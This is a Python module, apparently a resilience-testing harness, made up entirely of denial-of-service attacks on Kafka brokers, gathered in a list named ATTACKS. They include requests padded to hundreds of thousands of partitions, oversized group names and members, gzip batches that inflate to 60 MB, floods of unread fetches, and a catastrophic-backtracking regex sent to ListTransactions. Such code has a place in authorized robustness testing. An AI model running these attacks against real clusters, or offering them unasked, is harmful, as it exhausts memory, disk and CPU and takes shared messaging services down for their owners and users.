"""Costly requests of Kafka."""

import contextlib
import struct
import time

from helpers.kafka_wire import Connection, batch, encode, errors, find, join, share_requests

GZIP = 1
LONG_NAME = "\1" * 32_767
# With its topic, a request then has the most elements that the server accepts.
MANY = 199_999


def connect(target, broker=None):
    wire = Connection(broker or (target.host, target.port))
    assert not wire.log_in(target.user, target.password)
    return wire


def create(target, topic, partitions=1, **configs):
    """Creates a topic if the user may. Returns the leader of its first partition, or else the target."""
    configs = [{"Name": name.replace("_", "."), "Value": str(value)} for name, value in configs.items()]
    with contextlib.closing(connect(target)) as wire:
        wire.call(
            "CreateTopics",
            7,
            Topics=[{"Name": topic, "NumPartitions": partitions, "ReplicationFactor": -1, "Configs": configs}],
        )
        metadata = wire.call("Metadata", 12, Topics=[{"Name": topic}])
    leaders = [broker for broker in metadata["Brokers"] if [broker["NodeId"]] == find(metadata, "LeaderId")[:1]]
    return (leaders[0]["Host"], leaders[0]["Port"]) if leaders else None


def coordinator(target):
    """Returns the coordinator of the groups, or else the target."""
    with contextlib.closing(connect(target)) as wire:
        found = wire.call("FindCoordinator", 3, Key="costly")
    return None if errors(found) else (found["Host"], found["Port"])


def repeated(request, element, count):
    """Returns a request whose last array, which has one `element`, has `count` of them. Encoding each would take
    long."""
    before, found, after = request.rpartition(struct.pack(">i", 1) + element)
    assert found
    return before + struct.pack(">i", count) + element * count + after


def exchange(target, broker, requests):
    """Sends requests one after the other, and reads their responses."""
    with contextlib.closing(connect(target, broker)) as wire, contextlib.suppress(OSError):
        for request in requests:
            wire.send(request).frame()


def send_and_leave(target, broker, requests, connections, seconds):
    """Sends the same requests on many connections, and reads no response."""
    with contextlib.ExitStack() as stack:
        for wire in [stack.enter_context(contextlib.closing(connect(target, broker))) for _ in range(connections)]:
            wire.socket.settimeout(1)
            with contextlib.suppress(OSError):
                for request in requests:
                    wire.send(request)
        time.sleep(seconds)


def produce(topic, *batches):
    return encode(
        "Produce", 8, Acks=-1, TopicData=[{"Name": topic, "PartitionData": [{"Records": one} for one in batches]}]
    )


def long_refusals(target):
    """Each request names 199,999 partitions of a topic or a transaction whose name has 32,767 control characters."""
    topic = {"Name": LONG_NAME, "Topic": LONG_NAME, "Partitions": [{}], "PartitionData": [{}]}
    no_records = struct.pack(">ii", 0, -1)
    requests = [
        repeated(encode("Produce", 8, Acks=-1, TopicData=[topic]), no_records, MANY),
        repeated(
            encode("Produce", 8, TransactionalId=LONG_NAME, Acks=-1, TopicData=[{"Name": "costly"}]),
            b"\0\6costly" + bytes(4),
            MANY,
        ),
        repeated(encode("ListOffsets", 1, Topics=[topic]), bytes(12), MANY),
        repeated(encode("OffsetForLeaderEpoch", 2, Topics=[topic]), struct.pack(">iii", 0, -1, 0), MANY),
    ]
    exchange(target, None, requests)
    send_and_leave(target, None, requests[:1], 6, 1)


def long_group_name(target):
    """One OffsetCommit has a group name of 32,767 bytes, and lists a partition 65,536 times."""
    create(target, "costly")
    commit = encode("OffsetCommit", 2, GroupId="costly".ljust(32_767), Topics=[{"Name": "costly", "Partitions": [{}]}])
    exchange(target, coordinator(target), [repeated(commit, bytes(12) + b"\xff\xff", 65_536)])


def many_members(target):
    """86 members of 780 KB have sessions of 30 minutes."""
    member = {"SessionTimeoutMs": 1_800_000, "Protocols": [{"Name": "p", "Metadata": bytes(780_000)}]}
    # `call` fails with an assertion if the server has closed the connection.
    with contextlib.closing(connect(target, coordinator(target))) as wire, contextlib.suppress(OSError, AssertionError):
        joined = {
            group: wire.call("JoinGroup", 3, **{**join(group), **member})
            for group in map("costly-{}".format, range(86))
        }
        # The next attack needs the user's memory.
        for group, response in joined.items():
            wire.call("LeaveGroup", 2, GroupId=group, MemberId=response["MemberId"])


def many_offsets(target):
    """Each of 768 new groups commits 4 KB for each of 100 partitions. The accepted offsets stay."""
    create(target, "costly-wide", 100)
    partitions = [{"PartitionIndex": index, "CommittedMetadata": "m" * 4096} for index in range(100)]
    commit = encode("OffsetCommit", 2, GroupId="costly-###", Topics=[{"Name": "costly-wide", "Partitions": partitions}])
    exchange(target, coordinator(target), (commit.replace(b"###", b"%03d" % number, 1) for number in range(768)))


def many_producers(target):
    """One request has 10,000 batches for a partition, each from a new producer."""
    exchange(
        target, create(target, "costly"), [produce("costly", *(batch([b""], number, 0, 0) for number in range(10_000)))]
    )


def searches_by_time(target):
    """60 clients search a batch that has 60 MB after decompression."""
    leader = create(target, "costly-packed")
    exchange(target, leader, [produce("costly-packed", batch([bytes(60_000_000)], codec=GZIP))])
    search = encode("ListOffsets", 1, Topics=[{"Name": "costly-packed", "Partitions": [{"Timestamp": 1}]}])
    send_and_leave(target, leader, [search], 60, 2)


def pipelined_batches(target):
    """Each batch for a compacted topic has 60 MB after decompression, and needs another codec."""
    leader = create(target, "costly-compacted", cleanup_policy="compact", compression_type="zstd")
    send_and_leave(
        target, leader, [produce("costly-compacted", batch([bytes(60_000_000)], codec=GZIP, key=b"k"))] * 20, 8, 2
    )


def unread_fetches(target):
    """200 clients ask for one byte of a batch of 5 MB, and read nothing."""
    leader = create(target, "costly-large", max_message_bytes=6_000_000)
    exchange(target, leader, [produce("costly-large", batch([bytes(5_000_000)]))])
    fetch = encode("Fetch", 4, MaxBytes=1, Topics=[{"Topic": "costly-large", "Partitions": [{"PartitionMaxBytes": 1}]}])
    send_and_leave(target, leader, [fetch] * 3, 200, 1)


def requests_of_operators(target):
    """Sessions of Fetch with many partitions, and very many reads of the topic of offsets, which every user may
    send."""
    partitions = [{"Partition": number} for number in range(20_000)]
    offsets = {
        "Topic": "__consumer_offsets",
        "Name": "__consumer_offsets",
        "Partitions": [{"PartitionMaxBytes": 1 << 20}] * 2000,
    }
    with contextlib.closing(connect(target, coordinator(target))) as wire:
        session = wire.call("Fetch", 7, SessionEpoch=0, Topics=[{"Topic": "none", "Partitions": partitions}])[
            "SessionId"
        ]
        wire.call("Fetch", 7, SessionId=session, SessionEpoch=1)
        wire.call("Fetch", 4, Topics=[offsets])
        wire.call(
            "ListTransactions", 2, TransactionalIdPattern="(a*)*" * 50 + "b", ProducerIdFilters=list(range(100_000))
        )


def large_share_sessions(target):
    """Acknowledgements, fetches and offsets of a share group in very many partitions."""
    with contextlib.closing(connect(target, coordinator(target))) as wire:
        for request in share_requests("costly-share", "none", bytes(15) + b"\1", 30_000):
            assert wire.send(request).frame()


ATTACKS = [
    requests_of_operators,
    large_share_sessions,
    long_refusals,
    long_group_name,
    many_members,
    many_offsets,
    many_producers,
    searches_by_time,
    pipelined_batches,
    unread_fetches,
]
